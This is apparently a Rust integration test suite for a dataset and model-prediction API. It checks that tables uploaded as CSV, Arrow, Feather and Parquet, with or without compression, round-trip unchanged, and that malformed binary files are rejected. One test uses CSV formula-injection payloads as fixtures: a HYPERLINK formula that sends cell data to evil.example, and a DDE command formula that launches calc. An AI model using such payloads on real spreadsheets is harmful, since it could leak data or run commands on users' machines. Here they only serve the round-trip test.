//! Table formats: every format yields the same dataset, and datasets round-trip.

use std::io::Write;

use axum::body::Body;
use dml::{
    Peer,
    compute::table::{Limits, decode, encode, read_arrow, read_rows},
};
use http_body_util::BodyExt;
use hyper::{Request, header};
use serde_json::{Value, json};

use crate::common::cluster;

const ARROW: &str = "application/vnd.apache.arrow.stream";
const FEATHER: &str = "application/vnd.apache.arrow.file";
const PARQUET: &str = "application/vnd.apache.parquet";

/// Sends a request. `media_types` holds the `Content-Type` and `Accept` values.
async fn send(
    api: &Peer,
    method: &str,
    path: &str,
    media_types: (&str, &str),
    body: Vec<u8>,
) -> (u16, Vec<u8>) {
    let request = Request::builder().method(method).uri(path);
    let request = request.header(header::CONTENT_TYPE, media_types.0).header(header::ACCEPT, media_types.1);
    let response = api.call(request.body(Body::from(body)).unwrap()).await.unwrap();
    let status = response.status().as_u16();
    (status, response.into_body().collect().await.unwrap().to_bytes().to_vec())
}

async fn dataset(api: &Peer, media_type: &str, body: Vec<u8>) -> Value {
    let (status, response) = send(api, "POST", "/v1/datasets?name=t", (media_type, "*/*"), body).await;
    let response: Value = serde_json::from_slice(&response).unwrap();
    assert_eq!(status, 201, "{response}");
    response["id"].clone()
}

fn gzip(bytes: &[u8]) -> Vec<u8> {
    let mut encoder = flate2::write::GzEncoder::new(Vec::new(), flate2::Compression::fast());
    encoder.write_all(bytes).unwrap();
    encoder.finish().unwrap()
}

fn zstd(bytes: &[u8]) -> Vec<u8> {
    ruzstd::encoding::compress_to_vec(bytes, ruzstd::encoding::CompressionLevel::Fastest)
}

#[tokio::test(flavor = "multi_thread")]
async fn a_table_is_the_same_dataset_in_every_format() {
    let cluster = cluster(1, 1);
    let api = &cluster.api;
    let csv: String = (0..3000).fold("n,half,word,day,y\n".into(), |text: String, row| {
        let half = if row % 7 == 1 { String::new() } else { format!("{:?}", f64::from(row) / 2.0) };
        text + &format!("{row},{half},w{},2026-01-{:02},{}\n", row % 5, row % 28 + 1, row % 3)
    });
    let table = read_rows(csv.as_bytes(), &Limits::default()).unwrap();
    let arrow = encode(&table);
    let id = dataset(api, "text/csv", csv.clone().into()).await;
    for (media_type, body) in [
        ("text/csv", gzip(csv.as_bytes())),
        ("application/zstd", zstd(csv.as_bytes())),
        (ARROW, arrow.clone()),
        (FEATHER, gzip(&arrow)),
    ] {
        assert_eq!(dataset(api, media_type, body).await, id, "{media_type}");
    }
    let path = format!("/v1/datasets/{}/content", id.as_str().unwrap());
    let (_, content) = send(api, "GET", &path, ("", "text/csv"), vec![]).await;
    assert_eq!(String::from_utf8(content).unwrap(), csv);
    let (_, content) = send(api, "GET", &path, ("", ARROW), vec![]).await;
    assert_eq!(read_arrow(&content, &Limits::default()).unwrap(), table);
    let (_, listed) = send(api, "GET", &path, ("", "application/json"), vec![]).await;
    let (_, lines) = send(api, "GET", &path, ("", "application/x-ndjson"), vec![]).await;
    assert_eq!(dataset(api, "text/csv", lines.clone()).await, id, "the format is detected from the content");
    let lines = String::from_utf8(lines).unwrap();
    let lines: Vec<Value> = lines.lines().map(|line| serde_json::from_str(line).unwrap()).collect();
    assert_eq!(serde_json::from_slice::<Vec<Value>>(&listed).unwrap(), lines);
    for media_type in [FEATHER, PARQUET] {
        let (_, content) = send(api, "GET", &path, ("", media_type), vec![]).await;
        for body in [content.clone(), gzip(&content)] {
            assert_eq!(
                dataset(api, media_type, body).await,
                id,
                "rows and types match the CSV: {media_type}"
            );
        }
    }

    let request_body = json!({"dataset": "t", "target": "y", "task": "regression", "models": [{"kind": "ridge"}], "name": "r"});
    let json_ = ("application/json", "*/*");
    assert_eq!(send(api, "POST", "/v1/trainings", json_, request_body.to_string().into()).await.0, 202);
    assert_eq!(send(api, "GET", "/v1/trainings/r?wait=60s", ("", "*/*"), vec![]).await.0, 200);
    let rows = table.slice(0, 10);
    let (status, as_arrow) = send(api, "POST", "/v1/models/r/predict", (ARROW, ARROW), encode(&rows)).await;
    assert_eq!(status, 200, "{}", String::from_utf8_lossy(&as_arrow));
    let ten: String = csv.split_inclusive('\n').take(11).collect();
    let (status, as_csv) =
        send(api, "POST", "/v1/models/r/predict", ("text/csv", "text/csv"), ten.into()).await;
    assert_eq!(status, 200);
    assert_eq!(read_rows(&as_csv, &Limits::default()).unwrap(), decode(&as_arrow).unwrap());

    let request_body = json!({"model": "r", "dataset": "t", "name": "p"});
    assert_eq!(send(api, "POST", "/v1/predictions", json_, request_body.to_string().into()).await.0, 202);
    assert_eq!(send(api, "GET", "/v1/predictions/p?wait=60s", ("", "*/*"), vec![]).await.0, 200);
    let (_, all) = send(api, "GET", "/v1/predictions/p/results", ("", ARROW), vec![]).await;
    let all = read_arrow(&all, &Limits::default()).unwrap();
    assert_eq!((all.num_rows(), all.slice(0, 10)), (3000, decode(&as_arrow).unwrap()));
    let (_, as_parquet) = send(api, "GET", "/v1/predictions/p/results", ("", PARQUET), vec![]).await;
    let results = dataset(api, PARQUET, as_parquet).await;
    let path = format!("/v1/datasets/{}/content", results.as_str().unwrap());
    let (_, content) = send(api, "GET", &path, ("", ARROW), vec![]).await;
    assert_eq!(read_arrow(&content, &Limits::default()).unwrap(), all);

    let row = json!({"rows": [{"n": 1}]}).to_string();
    let (_, plain) = send(api, "POST", "/v1/models/r/predict", json_, row.clone().into()).await;
    let compressed = send(api, "POST", "/v1/models/r/predict", json_, gzip(row.as_bytes())).await;
    assert_eq!(compressed, (200, plain), "one row, compressed");
    for media_type in [FEATHER, PARQUET] {
        let (_, ten) = send(api, "POST", "/v1/models/r/predict", (ARROW, media_type), encode(&rows)).await;
        let predicted = dataset(api, media_type, ten).await;
        assert_eq!(predicted, dataset(api, ARROW, as_arrow.clone()).await, "{media_type}");
        let path = format!("/v1/datasets/{}/content", id.as_str().unwrap());
        let (_, whole) = send(api, "GET", &path, ("", media_type), vec![]).await;
        let (status, all) = send(api, "POST", "/v1/models/r/predict", (media_type, ARROW), whole).await;
        assert_eq!(status, 200, "{}", String::from_utf8_lossy(&all));
        assert_eq!(decode(&all).unwrap().slice(0, 10), decode(&as_arrow).unwrap(), "{media_type}");
    }
}

/// Formulas are not escaped: they are data that models depend on, and a download must match the upload.
#[tokio::test(flavor = "multi_thread")]
async fn spreadsheet_formulas_round_trip_unchanged() {
    let cluster = cluster(0, 1);
    let csv = concat!(
        "=name,n\n",
        "=1+1,1\n",
        "+1 555 0100,2\n",
        "-2-3,3\n",
        "@SUM(A1:A9),4\n",
        "\"=HYPERLINK(\"\"http://evil.example/?\"\"&A1,\"\"see\"\")\",5\n",
        "=cmd|' /C calc'!A0,6\n",
        "\" =1\",7\n",
        "\"\t=1\",8\n",
        "\"\n=1\",9\n",
    );
    let id = dataset(&cluster.api, "text/csv", csv.into()).await;
    let path = format!("/v1/datasets/{}/content", id.as_str().unwrap());
    let (status, content) = send(&cluster.api, "GET", &path, ("", "text/csv"), vec![]).await;
    assert_eq!((status, String::from_utf8(content).unwrap().as_str()), (200, csv));
}

#[tokio::test(flavor = "multi_thread")]
async fn malformed_binary_files_are_rejected() {
    let cluster = cluster(0, 1);
    let good = encode(&read_rows(b"a,b\n1,x\n2,y\n", &Limits::default()).unwrap());
    for (body, code) in [
        (good[..good.len() - 20].to_vec(), (422, "bad-arrow")),
        (gzip(&good)[..40].to_vec(), (400, "bad-compression")),
        (b"ARROW1\0\0".to_vec(), (422, "bad-arrow")),
        (b"PAR1\x15\x04\x15\x00\x00\x00".to_vec(), (422, "bad-parquet")),
    ] {
        let (status, problem) = send(&cluster.api, "POST", "/v1/datasets", (ARROW, "*/*"), body).await;
        let problem: Value = serde_json::from_slice(&problem).unwrap();
        assert_eq!((status, problem["code"].as_str().unwrap()), code, "{problem}");
    }
}
